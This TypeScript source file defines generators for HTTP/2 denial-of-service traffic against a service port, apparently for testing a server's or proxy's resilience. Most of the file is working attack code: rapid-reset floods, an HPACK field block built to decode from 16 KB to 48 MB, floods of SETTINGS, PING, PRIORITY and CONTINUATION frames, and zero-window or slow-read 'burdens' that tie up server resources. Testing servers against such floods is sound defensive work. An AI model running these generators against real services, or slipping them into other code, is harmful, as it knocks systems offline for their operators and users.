// Attacks on a port over one HTTP/2 connection. Most of their frames are valid; their number does the harm.
import {
  ack,
  continuation,
  data,
  endHeaders,
  endStream,
  frame,
  goaway,
  headers,
  kinds,
  ping,
  reset,
  setting,
  settings,
  windowUpdate,
} from './frames.ts';
import { fields, indexed, literal } from './hpack.ts';

/** A request of the service `web`. */
export const requestFor = (path: string): Buffer =>
  fields([':method', 'POST'], [':scheme', 'http'], [':path', path], [':authority', 'web']);

const request = requestFor('/');
const unanswered = requestFor('/never');
const large = requestFor('/large');
/** 16 KB that decode to 48 MB. */
const bomb = Buffer.concat([request, literal('x', 'a'.repeat(4000), 'incremental'), Buffer.alloc(12_000, indexed(62))]);

/** Ids of client streams are odd and never reused. */
const streamOf = (at: number): number => at * 2 + 1;
const always = (bytes: Buffer) => (): Buffer => bytes;
const after =
  (first: Buffer, again: Buffer) =>
  (at: number): Buffer =>
    at === 0 ? first : again;

/** Each makes frame number `at` of an endless sequence. */
export const floods: Record<string, (at: number) => Buffer> = {
  'rapid resets': (at) => Buffer.concat([headers(streamOf(at), request), reset(streamOf(at))]),
  'requests that the port must reset': (at) =>
    Buffer.concat([headers(streamOf(at), request), windowUpdate(streamOf(at), 0)]),
  'malformed requests': (at) => headers(streamOf(at), Buffer.alloc(0)),
  'streams that send their head and nothing else': (at) => headers(streamOf(at), unanswered, endHeaders),
  'fields that grow when they are decoded': (at) => headers(streamOf(at), bomb),
  SETTINGS: always(settings()),
  'SETTINGS that change all windows': (at) => settings([setting.initialWindowSize, at % 2]),
  'SETTINGS with thousands of entries': always(
    settings(...Array.from({ length: 2700 }, (): [number, number] => [setting.initialWindowSize, 65_535])),
  ),
  'acknowledgements of SETTINGS': always(frame(kinds.settings, ack, 0)),
  PING: always(ping()),
  'acknowledgements of PING': always(ping('12345678', ack)),
  GOAWAY: always(goaway(0)),
  PRIORITY: (at) => frame(kinds.priority, 0, streamOf(at), Buffer.alloc(5)),
  'frames of an unknown kind': always(frame(0x16, 0, 0)),
  'CONTINUATION with fields': after(headers(1, request, endStream), continuation(1, fields(['x', 'y'.repeat(100)]), 0)),
  'empty CONTINUATION': after(headers(1, request, endStream), continuation(1, Buffer.alloc(0), 0)),
  'empty DATA': after(headers(1, unanswered, endHeaders), data(1)),
  'windows that grow by one byte': after(
    Buffer.concat([settings([setting.initialWindowSize, 0]), headers(1, large)]),
    windowUpdate(1, 1),
  ),
};

const many = (make: (stream: number) => Buffer[]): Buffer =>
  Buffer.concat(Array.from({ length: 400 }, (_, at) => make(streamOf(at))).flat());
/** Fills the initial window of a stream. */
const firstWindow = [16_384, 16_384, 16_384, 16_383].map((length) => Buffer.alloc(length));

/** Sent once; then the connection stays open and reads nothing. */
export const burdens: Record<string, Buffer> = {
  'downloads without a window': Buffer.concat([
    settings([setting.initialWindowSize, 0]),
    many((stream) => [headers(stream, large)]),
  ]),
  'downloads with all windows open': Buffer.concat([
    settings([setting.initialWindowSize, 2 ** 31 - 1]),
    windowUpdate(0, 2 ** 31 - 65_536),
    many((stream) => [headers(stream, large)]),
  ]),
  'uploads in pieces of one byte that the app does not read': many((stream) => [
    headers(stream, unanswered, endHeaders),
    ...Array<Buffer>(2000).fill(data(stream, 'x')),
  ]),
  'uploads that the app does not read': many((stream) => [
    headers(stream, unanswered, endHeaders),
    ...firstWindow.map((bytes) => data(stream, bytes)),
  ]),
};
